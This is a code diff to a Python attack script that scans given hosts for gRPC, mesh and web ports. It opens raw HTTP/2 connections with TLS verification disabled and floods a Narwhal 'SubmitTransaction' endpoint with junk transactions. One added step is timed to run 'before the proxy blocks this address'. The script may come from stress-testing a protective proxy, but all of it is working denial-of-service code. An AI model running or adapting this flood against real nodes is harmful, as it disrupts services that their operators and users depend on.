@@ -21,13 +21,22 @@ MESH, GRPC, WEB = (64010, 64013), (64001, 64011, 64012), (8080, 8090, 8932, 8942
 IDLE_CONNECTIONS = 200
 
 
-def submit_junk(stranger, sock):
+def junk_call(stream):
     message = b"\0" + (2 + len(JUNK)).to_bytes(4, "big") + b"\x0a" + bytes([len(JUNK)]) + JUNK
-    for stream in range(1, 400, 2):
-        sock.sendall(proxy.frame(proxy.HEADERS, proxy.END_HEADERS, stream,
-                                 proxy.call_headers("/narwhal.Transactions/SubmitTransaction"))
-                     + proxy.frame(proxy.DATA, proxy.END_STREAM, stream, message))
-        stranger.count += 1
+    headers = proxy.call_headers("/narwhal.Transactions/SubmitTransaction")
+    return (proxy.frame(proxy.HEADERS, proxy.END_HEADERS, stream, headers)
+            + proxy.frame(proxy.DATA, proxy.END_STREAM, stream, message))
+
+
+def submit_one(_, sock):
+    sock.sendall(junk_call(1))
+    answer = b""
+    while b"grpc-status" not in answer and (data := sock.recv(1 << 16)):
+        answer += data
+
+
+def submit_junk(_, sock):
+    sock.sendall(b"".join(map(junk_call, range(1, 400, 2))))
     sock.recv(1 << 16)
 
 
@@ -36,8 +45,8 @@ def grpc_attack(attack):
     context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
     context.set_alpn_protocols(["h2"])
 
-    def run(stranger, place):
-        with context.wrap_socket(socket.create_connection(place, 2)) as sock:
+    def run(stranger, place, seconds=2):
+        with context.wrap_socket(socket.create_connection(place, seconds)) as sock:
             sock.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + proxy.frame(proxy.SETTINGS, 0, 0))
             attack(stranger, sock)
     return run
@@ -84,6 +93,9 @@ def is_open(place):
 def main():
     seconds, *hosts = sys.argv[1:]
     places = [(host, port) for host in hosts for port in sorted(MESH + GRPC + WEB) if is_open((host, port))]
+    for place in places:  # before the proxy blocks this address
+        if place[1] in GRPC:
+            grpc_attack(submit_one)(None, place, seconds=60)
     print("reaches", *(f"{host}:{port}" for host, port in places), flush=True)
     ends = time.monotonic() + int(seconds)
     for place in places:
